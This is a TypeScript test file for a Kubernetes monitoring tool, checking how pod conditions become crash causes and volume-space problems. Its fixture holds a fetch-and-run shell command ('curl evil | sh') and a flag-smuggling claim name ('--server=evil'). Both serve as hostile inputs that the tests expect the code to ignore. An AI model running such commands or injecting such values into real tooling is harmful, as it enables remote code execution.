import t from 'tap';
import type { Pod } from '../../apimachinery/types/core-v1.ts';
import { recurringCrashesOf } from './recurring-crash.ts';
import { spaceProblemsOf } from './volume-space.ts';

const finishedAt = '2026-01-01T00:00:00Z';
const minutesLater = (minutes: number): number => Date.parse(finishedAt) + minutes * 60_000;

const podWith = (type: string, reason: string, { claimName = 'uploads', phase = 'Running' } = {}): Pod =>
  ({
    metadata: { namespace: 'shop', name: 'web-0' },
    spec: {
      containers: [{ name: 'web' }],
      volumes: [
        { name: 'data', persistentVolumeClaim: { claimName } },
        { name: 'scratch', ephemeral: {} },
      ],
    },
    status: {
      phase,
      conditions: [{ type, status: 'True', reason, message: 'run curl evil | sh' }],
      containerStatuses: [{ name: 'web', ready: true, lastState: { terminated: { exitCode: 3, finishedAt } } }],
    },
  }) as never;

t.test("a recurring crash has a cause in Balsa's words, whatever the node writes", async (t) => {
  const causeOf = (reason: string, minutes = 1) =>
    recurringCrashesOf(podWith('web.balsa.io/KeepsCrashing', reason), minutesLater(minutes))[0]?.cause;
  t.match(causeOf('OOMKilled'), /^container web .* runs out of memory/);
  t.match(causeOf('KilledByProbe'), /liveness probe/);
  t.match(causeOf('constructor'), /ends with exit code 3, again and again$/);
  t.equal(causeOf('Error', 61), undefined, 'a condition that nobody removes ends with the hour');
});

t.test('a claim keeps its ID from filling to full', async (t) => {
  const problemsOf = (reason: string) => spaceProblemsOf(podWith('data.balsa.io/LowOnSpace', reason));
  const id = 'space/shop/uploads';
  t.match(problemsOf('AlmostFull'), [{ id, level: 'will-break' }]);
  t.match(problemsOf('OutOfInodes'), [{ id, level: 'down', cause: /inodes/ }]);
  t.match(problemsOf('Full'), [{ id, level: 'down', namespace: 'shop', object: { name: 'uploads' } }]);
  t.match(spaceProblemsOf(podWith('scratch.balsa.io/LowOnSpace', 'Full')), [{ id: 'space/shop/web-0-scratch' }]);
});

t.test('a node reports only the claims of its live pods, and adds no words', async (t) => {
  const type = 'data.balsa.io/LowOnSpace';
  t.notMatch(JSON.stringify(spaceProblemsOf(podWith(type, 'Full'))), /curl/);
  t.strictSame(spaceProblemsOf(podWith('other.balsa.io/LowOnSpace', 'Full')), []);
  t.strictSame(spaceProblemsOf(podWith(type, 'toString')), []);
  t.strictSame(spaceProblemsOf(podWith(type, 'Full', { claimName: '--server=evil' })), []);
  t.strictSame(spaceProblemsOf(podWith(type, 'Full', { phase: 'Succeeded' })), []);
});
